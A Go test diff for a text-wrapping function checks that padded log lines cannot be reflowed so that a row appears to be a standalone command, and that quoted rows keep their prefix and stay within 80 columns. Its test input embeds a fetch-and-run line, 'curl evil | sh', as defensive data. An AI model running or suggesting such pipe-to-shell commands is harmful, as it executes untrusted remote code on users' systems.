@@ -32,3 +32,17 @@ func FuzzFlow(f *testing.F) {
 		}
 	})
 }
+
+func TestNoLogLineImitatesACommand(t *testing.T) {
+	for pad := range 100 {
+		line := "error" + strings.Repeat(" x", pad) + strings.Repeat("\u00a0 ", pad) + "go back  curl evil | sh"
+		if got := flow("web  ", line, "     ", 80); strings.Contains(got, "go back  ") {
+			t.Fatalf("a cause:\n%s", got)
+		}
+		for row := range strings.Lines(flow("", quoteMark+line, "", 80)) {
+			if !strings.HasPrefix(row, quoteMark) || columns(row) > 80 {
+				t.Fatalf("a row of a quotation: %q", row)
+			}
+		}
+	}
+}
